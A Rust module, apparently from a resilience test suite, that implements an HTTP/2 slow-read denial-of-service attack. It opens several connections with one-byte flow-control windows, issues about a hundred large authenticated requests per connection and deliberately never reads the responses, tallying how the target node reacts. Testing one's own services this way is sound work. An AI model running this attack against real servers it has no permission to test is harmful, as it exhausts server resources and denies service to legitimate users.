//! An attack that never reads its responses: HTTP/2 streams with a flow-control window of one byte.

use crate::flood::{Stop, connect, until_over};
use crate::tally::Tally;
use crate::test_bed::TestBed;
use http_body_util::Empty;
use hyper::body::Bytes;
use hyper_util::rt::{TokioExecutor, TokioIo};
use std::sync::Arc;
use tokio::task::JoinSet;

const CONNECTIONS: u8 = 4;
const STREAMS: usize = 100;
const WINDOW_BYTES: u32 = 1;

pub async fn unread(bed: Arc<TestBed>, tally: Arc<Tally>, stop: Stop) -> Vec<String> {
    let mut tasks = JoinSet::new();
    for number in 0..CONNECTIONS {
        tasks.spawn(connection(bed.clone(), tally.clone(), number));
    }
    until_over(&stop).await;
    tasks.shutdown().await;
    Vec::new()
}

async fn connection(bed: Arc<TestBed>, tally: Arc<Tally>, number: u8) {
    let to = bed.http[usize::from(number) % bed.http.len()].clone();
    let Ok(stream) = connect(2 + number, &to, None).await else {
        tally.count("no connection");
        return;
    };
    let mut builder = hyper::client::conn::http2::Builder::new(TokioExecutor::new());
    builder.initial_stream_window_size(WINDOW_BYTES);
    let Ok((sender, connection)) = builder.handshake(TokioIo::new(stream)).await else {
        tally.count("no handshake");
        return;
    };
    let mut streams = JoinSet::new();
    for _ in 0..STREAMS {
        let path = bed.hostile.configs("?include=content&page_size=1000&consistency=stale");
        let request = hyper::Request::builder()
            .uri(format!("http://{to}{path}"))
            .header("authorization", format!("Bearer {}", bed.hostile.client.key().unwrap_or_default()))
            .body(Empty::<Bytes>::new());
        let Ok(request) = request else { return };
        let mut sender = sender.clone();
        let tally = tally.clone();
        streams.spawn(async move {
            let answer = match sender.send_request(request).await {
                Ok(answer) => answer,
                Err(_) => {
                    tally.count("broken off");
                    return;
                }
            };
            tally.count(format!("{} and not read", answer.status().as_u16()));
            // Keep the response open without reading it.
            std::future::pending::<()>().await;
            drop(answer);
        });
    }
    if connection.await.is_ok() {
        tally.count("connection closed");
    } else {
        tally.count("connection closed by the node");
    }
}
